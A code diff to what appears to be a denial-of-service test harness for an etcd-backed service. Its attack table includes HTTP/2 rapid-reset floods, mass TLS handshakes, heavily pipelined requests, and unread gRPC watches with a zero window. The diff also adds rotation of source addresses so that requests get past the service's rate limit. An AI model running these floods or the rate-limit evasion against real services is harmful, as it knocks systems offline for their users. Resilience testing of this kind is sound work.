@@ -17,7 +17,8 @@ import {
   HOST,
   hold,
   onStop,
-  overTls,
+  ownAddress,
+  type Port,
   pour,
   repeat,
   send,
@@ -27,10 +28,15 @@ import { UNREAD_RESPONSES } from "./unread-responses.ts";
 
 const CLOSED_WINDOW = Buffer.concat([HELLO, settings([Setting.initialWindowSize, 0])]);
 
+/** Strangers reach the API of `--public` only over TLS. */
+const http1 = ({ tlsPort }: Victim): Port => ({ tlsPort, protocol: "http/1.1" });
+const http2 = ({ tlsPort }: Victim): Port => ({ tlsPort, protocol: "h2" });
+
 export const ATTACKS: Readonly<Record<string, Attack>> = {
   "duplicate-member-id": {
     target: "service",
-    async start({ port }) {
+    async start(victim) {
+      const { port } = victim;
       const token = await newToken(port, 1);
       await sendOk(
         { port, method: "PUT", path: `/${token}/abc`, headers: FORM },
@@ -40,7 +46,7 @@ export const ATTACKS: Readonly<Record<string, Attack>> = {
         key: Buffer.from(`/_etcd/registry/${token}/members/abc`),
         value: Buffer.from("b=http://b.test:2380"),
       });
-      hold(port, 1, (socket) => {
+      hold(http2(victim), 1, (socket) => {
         socket.resume().write(Buffer.concat([HELLO, grpcCalls(1, "KV/Put", rpc.encodePutRequest(put))]));
         socket.setTimeout(10, () => socket.destroy());
       });
@@ -49,13 +55,11 @@ export const ATTACKS: Readonly<Record<string, Attack>> = {
   "service-rapid-reset": { target: "service", start: ({ port }) => resetRapidly(port, 1) },
   "tls-handshakes": {
     target: "service",
-    start({ tlsPort }) {
-      hold(tlsPort, 32, (socket) => overTls(socket, "http/1.1", () => socket.destroy()));
-    },
+    start: (victim) => hold(http1(victim), 32, (socket) => socket.destroy()),
   },
   "rapid-reset-over-tls": {
     target: "service",
-    start: ({ tlsPort }) => hold(tlsPort, 1, (socket) => overTls(socket, "h2", pourResets)),
+    start: (victim) => resetRapidly(http2(victim), 1),
   },
   "pipelined-redirects": {
     target: "service",
@@ -63,7 +67,7 @@ export const ATTACKS: Readonly<Record<string, Attack>> = {
       pipeline(redirectPort, "GET /new HTTP/1.1\r\nHost: x\r\nAccept: text/html\r\n"),
   },
   "node-rapid-reset": { target: "node", start: ({ port }) => resetRapidly(port, 4) },
-  "service-pipelined-metrics": { target: "service", start: ({ port }) => pipelineMetrics(port) },
+  "service-pipelined-metrics": { target: "service", start: (victim) => pipelineMetrics(http1(victim)) },
   "node-pipelined-metrics": { target: "node", start: ({ port }) => pipelineMetrics(port) },
   "large-dns-answers": {
     target: "service",
@@ -76,15 +80,16 @@ export const ATTACKS: Readonly<Record<string, Attack>> = {
   },
   "open-pages": {
     target: "service",
-    async start({ port }) {
+    async start(victim) {
+      const { port } = victim;
       const token = await newLargeToken(port, 9, 32);
-      hold(port, 190, (socket, index) => {
+      hold(http1(victim), 190, (socket, index) => {
         socket.write(`GET /${token} HTTP/1.1\r\nHost: h${index}.test\r\nAccept: text/event-stream\r\n\r\n`);
       });
       void repeat({ port, path: `/${token}`, headers: { Accept: "text/html" } });
     },
   },
-  "service-unread-watches": { target: "service", start: watchLargeToken },
+  "service-unread-watches": { target: "service", start: (victim) => watchLargeToken(victim, http2(victim)) },
   "default-service-unread-watches": { target: "default-service", start: watchLargeToken },
   "node-unread-watches": {
     target: "node",
@@ -158,8 +163,12 @@ export const ATTACKS: Readonly<Record<string, Attack>> = {
   },
 };
 
-export async function newToken(port: number, size: number): Promise<string> {
-  return new URL(await sendOk({ port, path: `/new?size=${size}` })).pathname.slice(1);
+let tokens = 0;
+
+/** Each token comes from another address, because `--public` limits their rate. @param more Further parameters. */
+export async function newToken(port: number, size: number, more = ""): Promise<string> {
+  const localAddress = ownAddress(tokens++);
+  return new URL(await sendOk({ port, localAddress, path: `/new?size=${size}${more}` })).pathname.slice(1);
 }
 
 export async function domainOf(port: number, token: string): Promise<string> {
@@ -196,7 +205,7 @@ async function putLargeFolder(port: number): Promise<void> {
   for (let at = 0; at < 20; at++) await putLargeValue(port, String(at));
 }
 
-function resetRapidly(port: number, connections: number): void {
+function resetRapidly(port: Port, connections: number): void {
   hold(port, connections, pourResets);
 }
 
@@ -221,22 +230,22 @@ function pourResets(socket: Socket): void {
   });
 }
 
-function pipelineMetrics(port: number): void {
+function pipelineMetrics(port: Port): void {
   pipeline(port, "GET /metrics HTTP/1.1\r\nHost: x\r\n");
 }
 
 /** Sends a request 1,500 times at once. Each connection is replaced when it has its responses. */
-function pipeline(port: number, request: string): void {
+function pipeline(port: Port, request: string): void {
   const requests = `${`${request}\r\n`.repeat(29)}${request}Connection: close\r\n\r\n`;
   hold(port, 50, (socket) => socket.resume().write(requests));
 }
 
-async function watchLargeToken({ port }: Victim): Promise<void> {
-  leaveWatchesUnread(port, `/_etcd/registry/${await newLargeToken(port, 9, 32)}/members`);
+async function watchLargeToken({ port }: Victim, to: Port = port): Promise<void> {
+  leaveWatchesUnread(to, `/_etcd/registry/${await newLargeToken(port, 9, 32)}/members`);
 }
 
 /** Opens watches on the whole history of a folder, with a flow-control window of 0. */
-function leaveWatchesUnread(port: number, folder: string, connections = 50, streams = 100): void {
+function leaveWatchesUnread(port: Port, folder: string, connections = 50, streams = 100): void {
   const range = { key: Buffer.from(`${folder}/`), rangeEnd: Buffer.from(`${folder}0`) };
   const createRequest = rpc.newWatchCreateRequest({ ...range, startRevision: 1 });
   const watch = rpc.encodeWatchRequest(rpc.newWatchRequest({ createRequest }));
